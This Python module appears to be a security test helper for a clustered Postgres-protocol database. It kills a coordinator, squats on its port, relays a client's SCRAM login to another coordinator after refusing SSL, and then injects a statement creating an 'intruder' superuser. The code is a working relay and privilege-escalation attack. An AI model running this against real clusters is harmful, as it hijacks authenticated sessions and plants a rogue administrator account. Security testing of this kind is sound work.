"""A process that listens on a stopped coordinator's port, relays one login to another coordinator, and keeps the session."""
import ctypes
import errno
import os
import signal
import socket
import ssl
import struct
import threading
import time

from _security import is_running

SSL_REQUEST, GSS_REQUEST = 80877103, 80877104


def port_of(url):
    return int(url.split('@')[1].split('/')[0].rsplit(':', 1)[1])


def is_listened_on(port):
    with socket.socket() as caller:
        return caller.connect_ex(('127.0.0.1', port)) != errno.ECONNREFUSED


def read(connection, count):
    data = b''
    while len(data) < count:
        if not (more := connection.recv(count - len(data))):
            raise EOFError
        data += more
    return data


def read_message(connection, tag_bytes=1):
    head = read(connection, tag_bytes + 4)
    return head + read(connection, struct.unpack('!i', head[-4:])[0] - 4)


def act_as(account):
    """Gives the sockets that this thread opens or accepts from now on to an account."""
    ctypes.CDLL(None).setfsuid(account)


class Relay(threading.Thread):
    """Takes the place of the first coordinator. `stolen` says whether it has run a statement of its own.

    The other coordinator guards the port, so this joins it as only the cluster's own account can. That is the position of a process that took the port while no coordinator ran.
    """

    def __init__(self, c, account=os.geteuid()):
        super().__init__(daemon=True)
        self.account = account
        self.stolen, self.called, self.target = False, False, port_of(c.url(1))
        port, pid = port_of(c.url(0)), c.nodes('coordinator')[0]['pid']
        os.kill(pid, signal.SIGKILL)
        deadline = time.monotonic() + 60
        while is_listened_on(port):
            assert time.monotonic() < deadline, f'the port stays taken; the coordinator is running: {is_running(pid)}'
            time.sleep(0.1)
        self.listener = socket.create_server(('127.0.0.1', port), reuse_port=True)
        self.start()

    def run(self):
        act_as(self.account)
        with self.listener:
            client, _ = self.listener.accept()
        self.called = True
        try:
            with client, self.connect() as server:
                self.relay(client, server)
        except (EOFError, OSError):
            pass

    def connect(self):
        server = socket.create_connection(('127.0.0.1', self.target))
        server.sendall(struct.pack('!ii', 8, SSL_REQUEST))
        return ssl._create_unverified_context().wrap_socket(server) if read(server, 1) == b'S' else server

    def relay(self, client, server):
        while struct.unpack('!i', (startup := read_message(client, 0))[4:8])[0] in (SSL_REQUEST, GSS_REQUEST):
            client.sendall(b'N')
        server.sendall(startup)
        read_message(server)
        offer = struct.pack('!i', 10) + b'SCRAM-SHA-256\0\0'
        client.sendall(b'R' + struct.pack('!i', len(offer) + 4) + offer)
        server.sendall(read_message(client))
        client.sendall(read_message(server))
        server.sendall(read_message(client))
        while read_message(server)[:1] != b'Z':
            pass
        query = b"CREATE USER intruder SUPERUSER PASSWORD 'x'\0"
        server.sendall(b'Q' + struct.pack('!i', len(query) + 4) + query)
        self.stolen = read_message(server)[:1] == b'C'
